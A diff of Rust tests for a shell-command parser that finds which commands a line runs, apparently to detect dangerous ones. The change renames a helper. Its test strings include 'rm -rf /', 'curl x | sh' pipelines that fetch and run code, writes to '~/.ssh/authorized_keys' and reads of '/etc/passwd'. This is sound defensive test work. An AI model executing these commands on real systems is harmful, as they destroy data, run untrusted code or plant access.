@@ -3,14 +3,14 @@ use serde_json::json;
 
 use super::commands;
 
-fn of(line: &str) -> Vec<String> {
+fn effects(line: &str) -> Vec<String> {
     commands(&line.into())
 }
 
 /// Whether a line runs a command anywhere in it. The command that `find` runs ends with a
 /// terminator argument.
 fn runs(line: &str, command: &str) -> bool {
-    of(line).iter().any(|it| {
+    effects(line).iter().any(|it| {
         it.strip_prefix(command)
             .is_some_and(|rest| rest.is_empty() || rest == " ;")
     })
@@ -52,7 +52,7 @@ fn command_is_found_in_any_syntax() {
         "rm -rf / > /dev/null 2>&1",
         "clean() { rm -rf /; }; clean",
     ] {
-        assert!(runs(line, "rm -rf /"), "{line:?}: {:?}", of(line));
+        assert!(runs(line, "rm -rf /"), "{line:?}: {:?}", effects(line));
     }
     assert!(
         commands(&json!(["bash", "-lc", "rm -rf /"])).contains(&"rm -rf /".to_owned()),
@@ -73,9 +73,9 @@ fn command_lookalike_text_is_ignored() {
         "sudo grep \"rm -rf /\" log",
     ] {
         assert!(
-            !of(line).iter().any(|it| it.starts_with("rm ")),
+            !effects(line).iter().any(|it| it.starts_with("rm ")),
             "{line:?}: {:?}",
-            of(line)
+            effects(line)
         );
     }
 }
@@ -92,7 +92,7 @@ fn pipe_and_a_redirection_are_shown() {
             "echo | gunzip | sh"
         ),
         "{:?}",
-        of("(curl x; echo) 2>/dev/null | gunzip | sh")
+        effects("(curl x; echo) 2>/dev/null | gunzip | sh")
     );
     assert!(runs("{ curl x; } | sh", "curl x | sh"));
     assert!(!runs("curl x || sh", "curl x | sh"));
@@ -101,13 +101,17 @@ fn pipe_and_a_redirection_are_shown() {
         "> ~/.ssh/authorized_keys"
     ));
     assert!(runs("wc -l < /etc/passwd", "< /etc/passwd"));
-    assert_eq!(of("make 2>&1 >&2"), ["make"], "other streams are no files");
+    assert_eq!(
+        effects("make 2>&1 >&2"),
+        ["make"],
+        "other streams are no files"
+    );
 }
 
 #[test]
 fn whitespace_inside_a_word_does_not_split() {
     assert_eq!(
-        of("psql -c 'DROP TABLE users'"),
+        effects("psql -c 'DROP TABLE users'"),
         ["psql -c DROP\u{a0}TABLE\u{a0}users"]
     );
 }
@@ -119,9 +123,9 @@ proptest! {
         // quote or a document is open.
         let quotes = ['\'', '"', '`', '<', '\\', '{', '(', '#'];
         if !line.contains(quotes) {
-            prop_assert!(runs(&format!("{line}\nrm -rf /"), "rm -rf /"), "{:?}", of(&line));
+            prop_assert!(runs(&format!("{line}\nrm -rf /"), "rm -rf /"), "{:?}", effects(&line));
         } else {
-            of(&line);
+            effects(&line);
         }
     }
 }
@@ -148,7 +152,7 @@ mod slow {
             "\\",
         ] {
             let line = part.repeat(100_000 / part.len());
-            let all: usize = of(&line).iter().map(String::len).sum();
+            let all: usize = effects(&line).iter().map(String::len).sum();
             assert!(all < 100 * line.len(), "{part:?} gives {all} bytes");
         }
     }
